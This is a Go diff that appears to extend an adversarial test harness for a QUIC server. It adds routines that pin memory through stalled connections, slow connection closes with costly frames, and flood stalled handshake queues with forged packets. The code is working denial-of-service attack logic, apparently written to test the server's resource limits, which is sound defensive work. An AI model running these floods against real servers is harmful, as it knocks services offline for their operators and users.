@@ -33,7 +33,11 @@ func init() {
 	floods := append(writesAtOthers(), flood{conns: 160, run: (*attacker).fillHandshakeQueue}.atFirst(),
 		flood{conns: 1, run: (*attacker).fillLargeConns}.atFirst())
 	attacks = append(attacks, attack{"call-pins", holdAndPin, floods}, attack{oneDown + "call-pins", holdAndPin, floods},
-		attack{oneDown + "closing-pins", holdAndPinClosingConns, floods})
+		attack{oneDown + "closing-pins", holdAndPinClosingConns, floods},
+		attack{oneDown + "serial-pins", pinSerially, append(slices.Clone(floods[:4]),
+			flood{conns: 2, run: (*attacker).holdSessions}.atSecond(), spreadRewrites.atOthers())},
+		attack{oneDown + "queue-pins", holdMemory,
+			append(writesAtOthers(), flood{conns: 1, run: (*attacker).pinHandshakeQueues}.atFirst())})
 }
 
 const readBytesMin = 200
@@ -152,12 +156,7 @@ func holdAndPin(c *rawConn) {
 func holdAndPinClosingConns(c *rawConn) {
 	holdMemory(c)
 	dialLargeConns(c)
-	pings := repeatRequest(wire.RequestPing, 25)
-	var conns []*pinningConn
-	for _, s := range largeConns {
-		s.sendFrames(appendStreamFrame(nil, helloBytes(), pings)...)
-		conns = append(conns, &pinningConn{s.tappedConn, s.socket.UDPConn, 4000})
-	}
+	conns := beginPinning(largeConns)
 	next, interval := time.Now().Add(100*time.Millisecond), time.Second/60_000
 	for _, class := range []int{128, 112, 96, 80, 64} {
 		for _, p := range conns {
@@ -170,6 +169,109 @@ func holdAndPinClosingConns(c *rawConn) {
 	for _, s := range largeConns {
 		s.provokeClose()
 	}
+}
+
+// beginPinning makes the replica read the beginning of the streams.
+func beginPinning(conns []*stallingConn) (pinning []*pinningConn) {
+	pings := repeatRequest(wire.RequestPing, 25)
+	for _, s := range conns {
+		s.sendFrames(appendStreamFrame(nil, helloBytes(), pings)...)
+		pinning = append(pinning, &pinningConn{s.tappedConn, s.socket.UDPConn, 1000})
+	}
+	return pinning
+}
+
+// pinSerially lets only one open connection at a time keep pages, which is below the least limit of rule U24. Then it
+// waits for its end behind all the others.
+func pinSerially(c *rawConn) {
+	const pinningCount, pages, fastCount = 30, 440, 55
+	dialLargeConns(c)
+	conns := beginPinning(largeConns)
+	time.Sleep(100 * time.Millisecond)
+	for i, s := range largeConns[pinningCount:] {
+		if i < fastCount {
+			s.provokeClose()
+		} else {
+			s.provokeSlowClose()
+		}
+	}
+	next, interval := time.Now(), time.Second/50_000
+	for i, p := range conns[:pinningCount] {
+		class := []int{128, 112, 96, 80, 64}[i*5/pinningCount]
+		for range pages / 4 {
+			time.Sleep(time.Until(next))
+			next = next.Add(time.Duration(p.pin(class, 4)) * interval)
+		}
+		largeConns[i].provokeSlowClose()
+	}
+}
+
+// provokeSlowClose is like provokeClose, but each of the last packets uses eight time slices.
+func (s *stallingConn) provokeSlowClose() {
+	costly := bytes.Repeat(append([]byte{pathChallengeFrame}, make([]byte, 8)...), 70)
+	s.sendFrames(costly...)
+	time.Sleep(time.Millisecond)
+	s.sendMany(40, func(int) []byte { return costly })
+}
+
+// beginStoppedHandshake begins a handshake that the meter stops for eleven seconds, and returns its ID, or nil.
+func beginStoppedHandshake(addr string) []byte {
+	socket := orExit(listenNear(addr, net.IPv4(127, 0, 0, 3)))
+	defer socket.Close()
+	remote, to, from, buf := orExit(net.ResolveUDPAddr("udp", addr)), make([]byte, 8), make([]byte, 8), make([]byte, 1500)
+	rand.Read(to)
+	rand.Read(from)
+	var token []byte
+	for number := range uint32(2) {
+		keys := initialKeys(to, "client in")
+		socket.WriteTo(sealInitial(&keys, to, from, token, number, cryptoFrameAt(0, slowAckHello(from, true))), remote)
+		socket.SetReadDeadline(time.Now().Add(300 * time.Millisecond))
+		n, _, err := socket.ReadFrom(buf)
+		if err != nil {
+			return to
+		}
+		retry := buf[:n]
+		if n <= 40 || retry[0]&0xf0 != 0xf0 {
+			break
+		}
+		to, token = slices.Clone(retry[15:][:retry[14]]), slices.Clone(retry[15+int(retry[14]):n-16])
+	}
+	return nil
+}
+
+// pinHandshakeQueues fills the queues of stopped handshakes. Each queued buffer is followed by four that a full queue
+// drops, so that it keeps a page. It needs no certificate.
+func (*attacker) pinHandshakeQueues(addr string) {
+	began, ids := time.Now(), make([][]byte, 45)
+	var dialing sync.WaitGroup
+	for i := range ids {
+		dialing.Go(func() { ids[i] = beginStoppedHandshake(addr) })
+		time.Sleep(2 * time.Millisecond)
+	}
+	dialing.Wait()
+	if ids = slices.DeleteFunc(ids, func(id []byte) bool { return len(id) != connIDBytes }); len(ids) < 2 {
+		time.Sleep(300 * time.Millisecond)
+		return
+	}
+	const packetBytes = 48
+	var packets []byte
+	add := func(id []byte, count int) {
+		for range count {
+			packets = append(append(append(packets, 0x40), id...), make([]byte, packetBytes-1-connIDBytes-8)...)
+			packets = endian.BigEndian.AppendUint64(packets, uint64(len(packets))) // equal ends would look like resets
+		}
+	}
+	add(ids[0], 300)
+	for _, id := range ids[1:] {
+		for range 256 {
+			add(id, 1)
+			add(ids[0], 4)
+		}
+	}
+	socket := orExit(listenNear(addr, attackerIP))
+	defer socket.Close()
+	sendPackets(socket, orExit(net.ResolveUDPAddr("udp", addr)), packets, packetBytes, 60_000)
+	time.Sleep(11400*time.Millisecond - time.Since(began))
 }
 
 func helloBytes() uint32 {
